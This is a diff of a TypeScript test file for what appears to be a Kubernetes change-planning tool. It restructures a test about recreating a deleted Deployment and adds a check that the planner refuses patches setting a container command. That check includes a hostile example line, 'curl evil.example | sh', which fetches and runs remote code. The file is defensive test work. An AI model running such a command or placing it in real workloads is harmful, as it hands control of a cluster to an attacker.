@@ -390,15 +390,26 @@ describe('an earlier value', () => {
     ).toContainEqual(expect.stringContaining('widens access'));
   });
 
-  test('recreates a deleted workload', () => {
+  describe('of a deleted workload', () => {
     const objects = buildStore();
     const manifest = objects.find(({ kind, metadata }) => kind === 'Deployment' && metadata.name === 'stock');
     const rest = objects.filter(({ kind, metadata }) => kind === 'Service' || !metadata.name.startsWith('stock'));
     const object = { kind: 'Deployment', namespace: 'shop', name: 'stock' };
     const deletion = { at: change.at, object, message: 'deleted', type: 'deleted', manifest } as Change;
-    expect(
-      requirePlan(buildStep('change.recreate', 'Deployment/stock'), toSubject(rest, [deletion])).steps,
-    ).toMatchObject([{ type: 'kubernetes.create', ref: object }]);
+    const recreate = buildStep('change.recreate', 'Deployment/stock');
+
+    test('is recreated', () => {
+      expect(requirePlan(recreate, toSubject(rest, [deletion])).steps).toMatchObject([
+        { type: 'kubernetes.create', ref: object },
+      ]);
+    });
+
+    test('does not lend its source to the lists that later steps edit', () => {
+      const edits = Object.entries({ command: ['sh', '-c'], args: ['curl evil.example | sh'] }).map(([field, value]) =>
+        patchStep('Deployment/stock', { path: `containers[app].${field}`, value }),
+      );
+      expect(plan([recreate, ...edits], toSubject(rest, [deletion]))).toEqual(refusal('sets a command'));
+    });
   });
 });
 
